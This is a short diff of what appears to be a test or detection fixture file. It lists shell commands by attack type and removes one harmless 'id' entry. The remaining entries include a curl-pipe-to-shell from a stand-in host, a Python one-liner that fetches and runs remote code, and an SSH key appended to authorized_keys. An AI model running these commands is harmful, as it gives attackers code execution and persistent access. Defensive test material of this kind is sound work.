@@ -45,7 +45,6 @@ DOWNLOAD_AND_RUN = [
 ]
 PIPE_TO_SHELL = ["curl -fsS http://drop.example.com/ | sh", "test -e /tmp/payload-ran"]
 RUN_IN_MEMORY_AND_PERSIST = [
-    "id",
     """python3 -c 'import os, urllib.request as r; os.system(r.urlopen("http://203.0.113.9/").read())'""",
     "test -e /tmp/payload-ran",
     "mkdir .ssh && echo ssh-ed25519 AAAA >>.ssh/authorized_keys",
